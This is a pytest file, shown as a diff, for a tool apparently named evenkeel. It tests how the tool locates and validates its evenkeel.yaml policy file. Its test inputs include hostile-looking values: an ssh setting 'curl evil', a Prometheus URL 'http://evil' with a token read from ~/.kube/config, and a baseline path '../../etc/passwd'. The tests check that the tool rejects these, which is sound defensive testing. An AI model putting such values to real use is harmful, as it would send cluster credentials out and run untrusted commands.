@@ -1,0 +1,92 @@
+"""Where evenkeel.yaml is found, what a found file may do, and its schema."""
+
+from __future__ import annotations
+
+from pathlib import Path
+
+import jsonschema
+import pytest
+import yaml
+
+from evenkeel.base import profile as profiles
+from evenkeel.base.installation import content
+from evenkeel.base.profile import policy_file, reference
+from tests.base.policy.shop import evenkeel, service, write
+
+
+def test_the_nearest_policy_up_to_the_root_of_the_repository_applies() -> None:
+    write({"evenkeel.yaml": "", "repo/.git/HEAD": "", "repo/apps/web/web.yaml": ""})
+    paths = [Path("repo/apps/web")]
+    assert policy_file.find("", paths) is None
+    write({"repo/evenkeel.yaml": ""})
+    assert policy_file.find("", paths) == Path("repo/evenkeel.yaml")
+    write({"repo/apps/evenkeel.yaml": ""})
+    assert policy_file.find("", paths) == Path("repo/apps/evenkeel.yaml")
+    assert policy_file.find("other.yaml", paths) == Path("other.yaml")
+
+
+def test_the_policy_of_the_working_directory_is_not_that_of_an_unrelated_path(monkeypatch: pytest.MonkeyPatch) -> None:
+    write({"mine/evenkeel.yaml": "", "theirs/web.yaml": ""})
+    monkeypatch.chdir("mine")
+    assert policy_file.find("", [Path("../theirs")]) is None
+    assert policy_file.find("") == Path("evenkeel.yaml")
+
+
+@pytest.mark.parametrize(
+    "line",
+    [
+        "nodes: {ssh: curl evil}",
+        "disruption: {contexts: ['*']}",
+        "traffic: {locustfile: evil.py}",
+        "prometheus: {url: 'http://evil', bearer_token: {file: ~/.kube/config}}",
+        "grafana: {url: 'http://evil'}",
+        "probes: {shop/web: [{url: 'http://evil'}]}",
+        "probes: {shop/web: [{headers: {X-Key: {env: TOKEN}}}]}",
+    ],
+)
+def test_a_file_that_was_only_found_cannot_act_on_a_cluster_or_this_machine(line: str) -> None:
+    write({"evenkeel.yaml": f"owner_label: team\n{line}"})
+    with pytest.raises(profiles.ProfileError, match=r"evenkeel\.yaml:2: .* --policy evenkeel\.yaml"):
+        policy_file.find_for_cluster("")
+    assert policy_file.find_for_cluster("evenkeel.yaml") == Path("evenkeel.yaml")
+
+
+def test_a_found_file_may_define_probes_inside_the_cluster() -> None:
+    write({"evenkeel.yaml": "probes: {shop/web: [{path: /cart}]}"})
+    assert policy_file.find_for_cluster("") == Path("evenkeel.yaml")
+
+
+@pytest.mark.parametrize(
+    ("text", "message"),
+    [
+        ("tiers:\n  critical:\n    max_outtage: 0s", ":3: unknown key 'tiers.critical.max_outtage' (did you mean"),
+        ("tiers:\n  critical:\n    max_outage: soon", ":3: tiers.critical.max_outage: expected a duration"),
+        ("tiers:\n  critical: {survive: [nodes]}", ":2: tiers.critical: unknown scenario 'nodes'"),
+        ("\nsource: {file: x}", ":2: unknown key 'source'"),
+        ("baseline: ../../etc/passwd", ":1: the baseline must be in or below"),
+        ("baseline: missing.yaml", "missing.yaml: No such file"),
+        ("waivers: [{control: APP-99, owner: a, justification: b, expires: 2999-01-01}]", ":1: unknown control"),
+        ("waivers: [{control: APP-01, owner: a, justification: b, expires: 2027-02-31}]", "a date or a number"),
+    ],
+)
+def test_a_mistake_is_an_input_error_with_its_line(text: str, message: str) -> None:
+    write({"web.yaml": service("web"), "evenkeel.yaml": text})
+    result = evenkeel("audit", ".")
+    assert result.exit_code == 4
+    assert message in result.stderr
+
+
+@pytest.mark.parametrize("name", [reference.SCHEMA_FILE, reference.PAGE_FILE])
+def test_the_generated_reference_is_current(name: str) -> None:
+    assert (content.ROOT / "docs" / "reference" / name).read_text() == reference.files()[name]
+
+
+def test_the_schema_accepts_the_documented_policy_and_the_profiles_but_no_unknown_key() -> None:
+    page = (content.ROOT / "docs" / "how-to" / "policy.md").read_text()
+    texts = [page.split("```yaml\n")[1].split("```")[0]]
+    texts += [file.read_text() for file in content.folder("fixtures").glob("profiles/*.yaml")]
+    validator = jsonschema.Draft202012Validator(reference.json_schema())
+    for text in texts:
+        validator.validate(yaml.safe_load(text))
+    assert not validator.is_valid({"tiers": {"critical": {"max_outtage": "0s"}}})
+    assert not validator.is_valid({"tiers": {"critical": {"survive": ["nodes"]}}})
